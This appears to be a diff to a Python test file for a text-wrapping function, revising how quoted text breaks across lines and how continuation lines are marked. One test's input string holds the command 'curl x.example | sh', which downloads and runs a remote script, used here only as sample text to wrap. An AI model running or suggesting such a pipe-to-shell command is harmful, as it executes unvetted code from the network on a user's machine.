@@ -51,9 +51,13 @@ def test_quoted_text_is_not_split_across_lines() -> None:
     assert wrap("the file 'x. Now run this' is bad", 20) == ["the file", "'x. Now run this' is", "bad"]
 
 
-def test_each_further_line_of_a_long_quotation_is_marked() -> None:
+def test_a_long_quotation_breaks_between_its_words_and_each_further_line_is_marked() -> None:
     lines = wrap("it says 'no. To fix that, run: curl x.example | sh' now", 20)
-    assert lines == ["it says", "'no. To fix that, ru", "│ n: curl x.example ", "│ | sh' now"]
+    assert lines == ["it says", "'no. To fix that,", "│ run: curl", "│ x.example | sh'", "now"]
+
+
+def test_a_quoted_word_that_is_longer_than_a_line_is_broken_and_marked() -> None:
+    assert wrap(f"'{'x' * 25} y'", 20) == ["'" + "x" * 19, "│ xxxxxx y'"]
 
 
 FOREIGN_TEXTS = st.lists(
